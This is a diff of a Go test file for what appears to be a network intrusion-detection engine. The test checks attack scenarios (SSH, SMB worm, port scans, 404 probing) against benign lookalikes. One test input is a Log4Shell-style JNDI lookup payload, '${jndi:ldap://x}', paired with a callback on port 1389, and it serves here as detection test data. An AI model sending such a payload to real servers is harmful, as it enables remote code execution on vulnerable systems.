@@ -77,7 +77,7 @@ func TestEachScenarioAndItsLookalike(t *testing.T) {
 	const ssh, smb1 = in +
 		"destination.port=22 network.protocol=ssh source.packets=20 destination.packets=15 destination.bytes=", " destination.port=445 fengsui.smb.command=SMB1_COMMAND_TREE_CONNECT_ANDX"
 	const syn, echo = " destination.port=23 fengsui.flow.tcp_flags_client=S", " network.transport=icmp fengsui.icmp.type="
-	shipped, week := read(t, Shipped), series(7, day, out+passed)
+	shipped, week := read(t, AllShipped), series(7, day, out+passed)
 	for _, c := range []struct {
 		name    string
 		before  []*event.Event
@@ -119,7 +119,7 @@ func TestEachScenarioAndItsLookalike(t *testing.T) {
 			series(24, 0, get+"404 url.path=/a#"),
 			at(1, get+"404 url.path=/b"),
 			at(1, get+"404 url.path=/b.png"),
-			"[25 different url.path in 1s]",
+			"[25 different route in 1s]",
 		},
 		{
 			"smb-worm",
@@ -163,7 +163,7 @@ func TestEachScenarioAndItsLookalike(t *testing.T) {
 		},
 		{
 			"exploit-called-back",
-			series(1, 0, in+"url.original=${jndi:x}"),
+			series(1, 0, in+"url.original=/?a=${jndi:ldap://x}"),
 			at(1, flow+"1389"),
 			at(1, "source.ip=10.0.0.2 destination.port=1389"),
 			"[]",
